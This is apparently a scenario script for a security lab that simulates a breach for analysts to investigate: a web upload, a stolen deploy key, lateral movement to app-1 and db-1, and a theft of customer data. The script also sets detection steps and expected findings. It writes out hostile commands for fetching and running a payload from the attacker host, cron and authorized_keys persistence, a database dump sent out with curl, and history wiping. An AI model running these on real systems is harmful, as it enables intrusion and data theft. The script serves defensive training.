# A stranger uploads a page to web-1, finds a deploy key that anybody may read, and reaches db-1 through app-1 to take the customers.
THEIRS=http://$STRANGER:8080
web() { outside curl -so /dev/null --interface "$STRANGER" "${@:2}" "http://${IP[web-1]}$1"; }
# The page runs nothing. The request is made for the log, and the command is started beside it, as www-data in nginx's unit.
www() {
  web /uploads/avatar.php -H 'Range: bytes=0-9'
  (
    echo 0 >"$CGROUP/web-1/system.slice/nginx.service/cgroup.procs"
    enter web-1 -C -r -w env -i PATH=/usr/bin TERM=dumb setpriv --reuid www-data --regid www-data --clear-groups sh -ec "cd /tmp; $1"
  )
}
on web-1 'install -D -m644 /dev/stdin /srv/shop/ci/deploy_key' <"$LAB/keys/deploy"
inert kworker
new_key stranger ops@shop
server "$STRANGER"

entry web-1 "$STRANGER"
reached web-1 app-1 db-1
exposed /srv/shop/ci/deploy_key "$(fingerprint deploy)"
exposed /root/.ssh/id_ed25519 "$(fingerprint backup)"
exposed /etc/shop/app.env

step web-1 - yes '/admin|\.git/config' "$STRANGER looks for the upload page"
session web-1 "$STRANGER|www-data"
for page in / /admin /.git/config /upload.html; do web $page; done
step web-1 www-data yes 'avatar\.php' "uploads /var/www/html/uploads/avatar.php"
web /uploads/avatar.php -X PUT -d '<?php /* an inert stand-in for a web shell */ ?>'
step web-1 www-data yes 'avatar\.php' "calls avatar.php, which fetches /tmp/kworker from $STRANGER:8080"
www "curl -so kworker $THEIRS/kworker; chmod +x kworker"
step web-1 www-data no kworker "runs /tmp/kworker, and deletes it"
www './kworker 2; rm kworker'
step web-1 www-data yes deploy_key "reads the deploy key (only its atime tells)"
www 'umask 077; grep . /srv/shop/ci/deploy_key >.k'
step app-1 deploy yes "web-1|${IP[web-1]}" "logs in from web-1 with the deploy key"
session app-1 "deploy|${IP[web-1]}|/root/\.ssh|app\.env"
login www "ssh ${SSH_OPTIONS[*]} -tt -i .k deploy@app-1; rm .k"
typed id
step app-1 deploy yes 'app\.env' "reads /etc/shop/app.env, which has the payment token, by sudo"
typed 'sudo cat /etc/shop/app.env'
step app-1 deploy yes sysstat-sync "leaves /etc/cron.d/sysstat-sync, which calls $STRANGER"
lasting app-1 "sysstat-sync|$STRANGER"
typed "echo '*/2 * * * * root curl -so /dev/null -m 5 $THEIRS/ping' | sudo tee /etc/cron.d/sysstat-sync"
step app-1 deploy yes 'authorized_keys|ops@shop' "leaves the key ops@shop in /root/.ssh/authorized_keys"
typed "echo '$(cat "$LAB/keys/stranger.pub")' | sudo tee -a /root/.ssh/authorized_keys"
step db-1 dbbackup yes "app-1|${IP[app-1]}" "logs in from app-1 with root's backup key"
session db-1 "dbbackup|$STRANGER"
typed 'sudo ssh dbbackup@db-1'
step db-1 dbbackup yes 'sqlite3|shop\.db' "dumps the customers into /tmp/.s.gz"
typed 'sudo sqlite3 /var/lib/shop/shop.db .dump | gzip >/tmp/.s.gz'
step db-1 dbbackup no "$STRANGER" "sends the dump to $STRANGER:8080, and deletes it (only the alert tells)"
typed "curl -s -H Expect: -T /tmp/.s.gz $THEIRS/up; rm /tmp/.s.gz"
alert db-1 "Large upload from a database server to the internet"
step db-1 dbbackup yes bash_history "empties the shell's history, and logs out"
typed ': >~/.bash_history; unset HISTFILE; exit'
step app-1 deploy yes bash_history "empties the shell's history, and logs out"
logout ': >~/.bash_history; unset HISTFILE; exit'

their_addresses "$STRANGER"
way web-1 file /var/www/html/uploads/avatar.php
stolen_key deploy deploy web-1 web-2 app-1
stolen_key backup dbbackup db-1
planted_key stranger root app-1 /root/.ssh/authorized_keys or file /root/.ssh/authorized_keys
way app-1 file /etc/cron.d/sysstat-sync or line /etc/cron.d/sysstat-sync "$THEIRS/ping"
left app-1 process "$THEIRS/ping"
way web-1 manual "the upload page accepts programs"
way app-1 manual "the payment token in /etc/shop/app.env"
keeps "the upload page" serves web-1 /upload.html
keeps "the backup's job" has_line app-1 /etc/cron.d/backup dbbackup@db-1
